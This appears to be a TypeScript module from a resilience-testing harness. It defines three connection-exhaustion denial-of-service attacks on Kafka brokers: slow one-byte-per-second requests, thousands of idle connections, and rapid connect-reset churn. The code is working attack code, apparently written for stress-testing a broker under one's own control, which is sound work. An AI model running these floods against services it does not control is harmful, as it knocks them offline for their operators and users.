import { setTimeout as sleep } from "node:timers/promises";
import { type Attack, isOver, leftMs } from "../attack.ts";
import { openSockets, RawSocket, stillOpen } from "./raw-socket.ts";
import { apiVersionsRequest, lengthOf } from "./requests.ts";

// Attacks that open many connections and do almost nothing on each.

export const slowRequests: Attack = {
  name: "kafka-slow",
  description: "200 connections send a 50 MB request at one byte per second",
  run: async (target) => {
    const sockets = await openSockets(target.client, 200);
    for (const socket of sockets) void socket.write(lengthOf(50_000_000));
    while (!isOver(target)) {
      for (const socket of sockets) void socket.write(Buffer.of(0));
      await sleep(Math.min(1_000, leftMs(target)));
    }
    return stillOpen(sockets);
  },
};

export const idleClients: Attack = {
  name: "kafka-idle",
  description: "2,000 connections send ApiVersions and then stay idle",
  run: async (target) => {
    const sockets: RawSocket[] = [];
    while (sockets.length < 2_000 && !isOver(target)) {
      const opened = await openSockets(target.client, 100);
      for (const socket of opened) void socket.write(apiVersionsRequest);
      sockets.push(...opened);
    }
    await sleep(leftMs(target));
    const responded = sockets.filter(({ receivedBytes }) => receivedBytes > 0).length;
    const open = sockets.filter(({ isOpen }) => isOpen).length;
    return `${open} of ${sockets.length} open, ${responded} received a response`;
  },
};

const connectionsPerSecond = 500;
const periodMs = 20;

export const connectionChurn: Attack = {
  name: "kafka-churn",
  description: `${connectionsPerSecond} connections per second send ApiVersions and disconnect`,
  run: async (target) => {
    let [opened, responded] = [0, 0];
    const connectOnce = async (): Promise<void> => {
      const socket = await RawSocket.open(target.client);
      if (socket === null) return;
      opened++;
      await socket.write(apiVersionsRequest);
      for (let polls = 0; polls < 100 && socket.receivedBytes === 0; polls++) await sleep(10);
      if (socket.receivedBytes > 0) responded++;
      socket.reset(); // A normal close would exhaust the attacker's ports within a minute.
    };
    const attempts: Promise<void>[] = [];
    for (const startMs = Date.now(); !isOver(target); await sleep(periodMs)) {
      const due = ((Date.now() - startMs) / 1_000) * connectionsPerSecond;
      while (attempts.length < due) attempts.push(connectOnce());
    }
    await Promise.all(attempts);
    return `${opened} opened, ${responded} received a response`;
  },
};

export const connectionAttacks: readonly Attack[] = [slowRequests, idleClients, connectionChurn];
